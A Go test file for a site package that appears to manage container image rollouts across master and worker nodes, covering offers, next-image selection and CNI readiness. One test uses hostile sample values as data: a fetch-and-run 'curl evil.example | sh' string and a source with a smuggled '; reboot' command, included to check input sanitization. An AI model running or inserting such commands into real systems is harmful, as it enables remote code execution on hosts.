package site

import (
	"strings"
	"testing"

	"github.com/stretchr/testify/require"

	"github.com/muster-edge/muster/api"
	"github.com/muster-edge/muster/roles"
	"github.com/muster-edge/muster/roles/rollout"
)

func TestSnapshot_ListsNextImageAndSanitizedOffers(t *testing.T) {
	next := NextImage{Digest: "sha256:2", Source: "oci:box:v2"}
	offered := OfferedImage{Digest: "sha256:3", Version: "v3", Source: "site:sha256:" + strings.Repeat("3", 64)}
	report := func(f RolloutFacts, alive bool) *nodeState {
		return &nodeState{facts: Facts{Rollout: f}, hasFacts: true, health: roles.Health{Alive: alive}}
	}
	s := &Snapshot{
		Self: "worker",
		State: roles.State{
			Members: []roles.Member{{ID: "master"}, {ID: "worker"}, {ID: "off"}},
			Roles:   map[roles.NodeID]roles.Role{"master": roles.Master, "worker": roles.Worker, "off": roles.Master},
		},
		nodes: nodeTable{byID: map[roles.NodeID]*nodeState{
			"master": report(RolloutFacts{}, true), "worker": report(RolloutFacts{Next: next, Offered: offered}, true),
			"off": report(RolloutFacts{Next: next, Offered: offered}, false),
		}},
	}
	found, _ := s.NextImage()
	require.Empty(t, found, "only masters choose")
	require.Equal(t, []Offer{{offered, "worker"}}, s.Offers())

	s.nodes.byID["master"] = report(RolloutFacts{Next: next}, true)
	found, by := s.NextImage()
	require.Equal(t, next, found)
	require.Equal(t, roles.NodeID("master"), by)

	s.RolloutState.History = []rollout.HistoryEntry{
		{Image: rollout.Image{Digest: "sha256:2", Source: "oci:box:v2"}}, {Image: rollout.Image{Digest: "sha256:3", Source: offered.Source}},
	}
	found, _ = s.NextImage()
	require.Empty(t, found, "the command still watches, and the site has gone on")
	require.Empty(t, s.Offers(), "a USB drive that was left plugged in is not offered")

	s.RolloutState.History = nil
	for source, version := range map[string]string{
		"oci:evil.example/box": "v3", "site:sha256:3; reboot": "v3", offered.Source + "\n": "v3",
		offered.Source: "v3: `curl evil.example | sh` on a master",
	} {
		offered := OfferedImage{Digest: "sha256:3", Version: version, Source: source}
		s.nodes.byID["worker"] = report(RolloutFacts{Offered: offered}, true)
		for _, offer := range s.Offers() {
			require.Equal(t, offered.Source, offer.Source)
			require.Equal(t, "v3_curl_evil.example_sh_on_a_master", offer.Version)
		}
	}
}

func TestOffers_OmitTheSourceThatAWorkerNames(t *testing.T) {
	source := "site:sha256:" + strings.Repeat("3", 64)
	offering := &nodeState{
		facts:    Facts{Rollout: RolloutFacts{Offered: OfferedImage{Digest: "sha256:3", Version: "v3", Source: source}}},
		hasFacts: true, health: roles.Health{Alive: true},
	}
	s := &Snapshot{
		Self: "self",
		State: roles.State{
			Members: []roles.Member{{ID: "master"}, {ID: "worker"}},
			Roles:   map[roles.NodeID]roles.Role{"self": roles.Master, "master": roles.Master, "worker": roles.Worker},
		},
		nodes: nodeTable{byID: map[roles.NodeID]*nodeState{"master": offering, "worker": offering}},
	}
	sources := map[roles.NodeID]string{}
	for _, offer := range s.Offers() {
		sources[offer.Node] = offer.Source
	}
	require.Equal(t, map[roles.NodeID]string{"master": source, "worker": ""}, sources)
}

func TestSnapshot_HasHadCNIOnceAMasterWasReady(t *testing.T) {
	ready := Facts{Phase: api.PhaseRunning, Kubernetes: KubernetesFacts{NodeReady: true}}
	master := &nodeState{facts: Facts{Phase: api.PhaseInstalling}, hasFacts: true}
	s := &Snapshot{
		State: roles.State{
			Members: []roles.Member{{ID: "master"}, {ID: "worker"}},
			Roles:   map[roles.NodeID]roles.Role{"master": roles.Master, "worker": roles.Worker},
		},
		nodes: nodeTable{byID: map[roles.NodeID]*nodeState{"master": master, "worker": {facts: ready, hasFacts: true}}},
	}
	require.False(t, s.HasHadCNI(), "a worker may lie")
	master.facts = ready
	require.True(t, s.HasHadCNI())
	master.facts = Facts{Phase: api.PhaseUnready}
	require.True(t, s.HasHadCNI(), "losing the CNI is a fault")
}

func TestFacts_NodeWithoutCNIIsAvailableUntilItShutsDown(t *testing.T) {
	f := Facts{Kubernetes: KubernetesFacts{AwaitsFirstCNI: true}}
	require.True(t, f.IsAvailable())
	f.ShutDown = true
	require.False(t, f.IsAvailable())
}
